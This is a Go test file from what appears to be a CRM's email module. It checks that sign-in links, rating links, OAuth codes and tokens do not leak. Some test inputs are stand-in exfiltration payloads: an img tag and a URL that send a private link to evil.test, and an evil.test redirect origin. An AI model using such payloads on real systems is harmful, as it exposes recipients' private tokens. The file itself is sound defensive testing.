package channel_test

import (
	"bytes"
	"fmt"
	"net/http"
	"strings"
	"testing"

	"github.com/emersion/go-imap/v2"

	"github.com/tradepost-crm/tradepost/app"
	"github.com/tradepost-crm/tradepost/app/channel/email"
	"github.com/tradepost-crm/tradepost/app/outgoing"
	"github.com/tradepost-crm/tradepost/client"
	"github.com/tradepost-crm/tradepost/client/api"
	"github.com/tradepost-crm/tradepost/internal/mail"
)

func TestSecrets_ProvidersCopyOfALinkIsDeleted(t *testing.T) {
	const company = "crm@example.com"
	for _, folders := range [][]string{{"Sent"}, {"Sent", "Trash"}} {
		t.Run(fmt.Sprint(folders), func(t *testing.T) {
			e := newEmailTest(t, "")
			account := e.mail.Account(company)
			if len(folders) > 1 {
				must(t, account.Create("Trash", nil))
			}
			send := func(to string, n outgoing.Notice) []byte {
				n.To.Email = to
				must(t, n.SendNow(t.Context(), e.App()))
				return e.mail.CaughtFor(to)[0].Raw
			}
			signIn := outgoing.Notice{Kind: mail.SignIn, Path: "/portal/#link=" + strings.Repeat("A", 26)}
			link := send("rui@acme.test", signIn)
			kept := [][]byte{
				send(company, signIn),
				send("ana@example.com", outgoing.Notice{Subject: "Report", HTML: "<p>No link</p>"}),
				bytes.ReplaceAll(link, []byte("rui@acme.test"), []byte("eva@acme.test")),
				[]byte("From: " + company + "\r\nTo: rui@acme.test\r\n\r\n" + signIn.Path),
			}
			for _, folder := range folders {
				must(t, e.mail.Append(company, folder, link))
				for _, raw := range kept {
					_, err := account.Append(folder, bytes.NewReader(raw), &imap.AppendOptions{Flags: []imap.Flag{imap.FlagDeleted}})
					must(t, err)
				}
			}
			in := api.MailboxInput{MailboxSettings: api.MailboxSettings{Address: company, Kind: "shared"}, Connection: e.mail.Connection()}
			in.Connection.Folders = []string{"INBOX"}
			e.wantCode("")(e.Client.Mailboxes().Create(t.Context(), in))
			e.awaitSync(company, 0, 0, 1)
			for i, folder := range folders {
				s, err := account.Status(folder, &imap.StatusOptions{NumMessages: true, NumUnseen: true, NumDeleted: true, UIDNext: true})
				must(t, err)
				n, added := len(kept), int(s.UIDNext)-1 // the trash also got the copy from Sent
				if int(*s.NumMessages) != n || int(*s.NumUnseen) != n || int(*s.NumDeleted) != n || added != n+1+i {
					t.Errorf("%s has %d of %d messages, want the %d others unchanged", folder, *s.NumMessages, added, n)
				}
			}
		})
	}
}

func TestSecrets_LinksReachOnlyTheRecipient(t *testing.T) {
	e := newEmailTest(t, "")
	link := outgoing.Placeholder("rating_link")
	for _, in := range []api.NewEmail{{HTML: `Hi <img src="https://evil.test/?` + link + `">`}, {Text: "https://evil.test/?" + link}} {
		e.awaitDelivery(e.send(in, "rui@acme.test"), "failed", "part of another address")
	}
	e.awaitDelivery(e.send(api.NewEmail{HTML: `<a href="` + link + `">Happy?</a>`}, "rui@acme.test"), "sent", "")

	in := api.MailboxInput{MailboxSettings: api.MailboxSettings{Address: "ana@example.com"}, Connection: e.mail.Connection()}
	in.Connection.SMTP = e.mail.SMTPAddr
	e.wantCode("")(e.sales.Mailboxes().Create(t.Context(), in))
	id := e.send(api.NewEmail{From: in.Address, Text: "News", Draft: true}, "rui@acme.test")
	must(t, e.sales.Do(t.Context(), "PATCH", "/api/v1/activity/"+id, api.Fields{"marketing": true}, nil))
	e.wantCode("")(e.sales.Emails().Send(t.Context(), id))
	e.awaitDelivery(id, "failed", "personal mailbox")
}

// Only an unsent email is protected from changes, so it must not leave those states and return.
func TestSecrets_HiddenValuesGoThroughNoOtherMailbox(t *testing.T) {
	e := newEmailTest(t, "")
	_, ben := e.user("ben@example.com", "service")
	e.connect(ben, api.MailboxSettings{Address: "ben@example.com"})
	e.Patch(t, "account", e.account, api.Fields{"annual_revenue": "777.00 EUR"})
	e.ApplyWorkflow(t, `{name: tell, entity: contact, trigger: {type: created},
 steps: [{type: email, to: [email], subject: Hi, body: "{{ account.annual_revenue }}"}]}`)
	e.Create(t, "contact", api.Fields{"last_name": "Roy", "email": "reject@acme.test", "account": e.account})
	id := e.one("activity", `body == "[hidden]" && delivery == "failed"`).ID
	for _, v := range []api.Fields{{"mailbox": "ben@example.com"}, {"delivery": "sent"}, {"delivery": nil}} {
		if ben.Do(t.Context(), "PATCH", "/api/v1/activity/"+id, v, nil) == nil {
			t.Errorf("the edit %v was accepted", v)
		}
	}
}

func TestSecrets_CodeIsNotRedirectedToAnotherHost(t *testing.T) {
	c := newConnectionTest(t)
	browser := newCaseVisitor(t, c.hq)
	browser.http.CheckRedirect = func(*http.Request, []*http.Request) error { return http.ErrUseLastResponse }
	for origin, status := range map[string]int{c.branch.Client.BaseURL: http.StatusSeeOther, "https://evil.test": http.StatusOK} {
		in := email.AuthorizeInput{Origin: origin}
		in.Mailbox.Connection.Provider = "microsoft"
		thief := &app.Call{App: c.branch.App(), Caller: app.Caller{Actor: branchUser}}
		page, err := email.AuthorizeMailbox.Call(t.Context(), thief, in)
		must(t, err)
		grant := c.provider.Allow(t, page, branchUser, "")
		got := browser.do("GET", api.MailRedirectPath+"?code=C&state="+grant.State, "", "", status)
		if !strings.Contains(got, `href="`+origin+"/app/admin/mailboxes#code=C&amp;state="+grant.State) {
			t.Errorf("got %s, want a link to %s", got, origin)
		}
	}
}

func TestSecrets_ReplyToALinkKeepsNoTokensOrCopies(t *testing.T) {
	const box, token, iban = "desk@example.com", "9zY8xW7vU6tS5rQ4pO3", "FR7630006000011234567890189"
	e := newEmailTest(t, "")
	e.mail.Account(box)
	must(t, outgoing.Notice{Kind: mail.SignIn, To: app.Recipient{Email: "rui@acme.test"}}.SendNow(t.Context(), e.App()))
	for subject, parent := range map[string]string{"reply": e.mail.CaughtFor("rui@acme.test")[0].Parse().ID, "other": "1@acme.test"} {
		raw := "From: rui@acme.test\nTo: " + box + "\nSubject: " + subject + "\nIn-Reply-To: <" + parent + ">\n" +
			"Content-Type: multipart/mixed; boundary=b\n\n--b\n\n" + iban + " https://scanner.test/" + token +
			"\n--b\nContent-Type: application/octet-stream; name=copy.msg\n\ncopy\n--b--\n"
		must(t, e.mail.Append(box, "INBOX", []byte(strings.ReplaceAll(raw, "\n", "\r\n"))))
	}
	in := api.MailboxInput{MailboxSettings: api.MailboxSettings{Address: box, Kind: "shared"}, Connection: e.mail.Connection()}
	e.wantCode("")(e.Client.Mailboxes().Create(t.Context(), in))
	e.awaitSync(box, 2, 0, 0)
	for r, err := range e.Client.Records().List(t.Context(), "activity", client.Query{}) {
		must(t, err)
		isReply, body := r.Text("subject") == "reply", r.Text("body")
		lostCopy := strings.Contains(r.Text("delivery_note"), "copy.msg")
		if !strings.Contains(body, iban) || strings.Contains(body, token) == isReply || lostCopy != isReply {
			t.Errorf("got %s, want the token and the copy removed only from the reply", r.Fields)
		}
	}
}
